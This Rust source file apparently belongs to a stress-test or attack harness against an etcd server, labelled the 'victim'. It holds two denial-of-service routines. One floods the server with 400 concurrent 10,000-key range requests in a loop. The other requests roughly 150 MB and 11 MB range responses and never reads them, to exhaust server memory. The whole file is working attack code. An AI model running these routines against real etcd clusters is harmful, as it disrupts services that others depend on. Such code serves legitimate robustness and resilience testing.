//! Range attacks: many concurrent lists, and large lists that are never read.

use super::raw_connection::RawConnection;
use super::store::{SMALL_END, all_large, all_small, small};
use super::victim::Victim;
use crate::proto::etcdserverpb as pb;

const LISTS: u64 = 400;
const LIST_KEYS: i64 = 10_000;
/// Number of unread lists of all large keys.
const LARGE_LISTS: usize = 12;
/// Number of unread lists of all small keys, which the server has to encode.
const SMALL_LISTS: usize = 1000;

/// Requests 400 concurrent lists of 10,000 keys, reads them, and repeats.
pub async fn run(victim: &Victim) {
    let list = pb::RangeRequest { key: small(0), range_end: SMALL_END.into(), limit: LIST_KEYS, ..Default::default() };
    let asks = move |mut wire: RawConnection| {
        let list = list.clone();
        async move {
            loop {
                (0..LISTS).for_each(|_| wire.call("KV/Range", &list));
                wire.send().await?;
                wire.read(LISTS).await?;
            }
        }
    };
    victim.on_connections(1, asks).await;
}

/// Requests 12 lists of 150 MB and 1,000 of 11 MB, and never reads them.
pub async fn run_unread(victim: &Victim) {
    let asks = |mut wire: RawConnection| async move {
        (0..LARGE_LISTS).for_each(|_| wire.call("KV/Range", &all_large()));
        (0..SMALL_LISTS).for_each(|_| wire.call("KV/Range", &all_small()));
        wire.send().await?;
        wire.linger().await
    };
    victim.on_connections(1, asks).await;
}
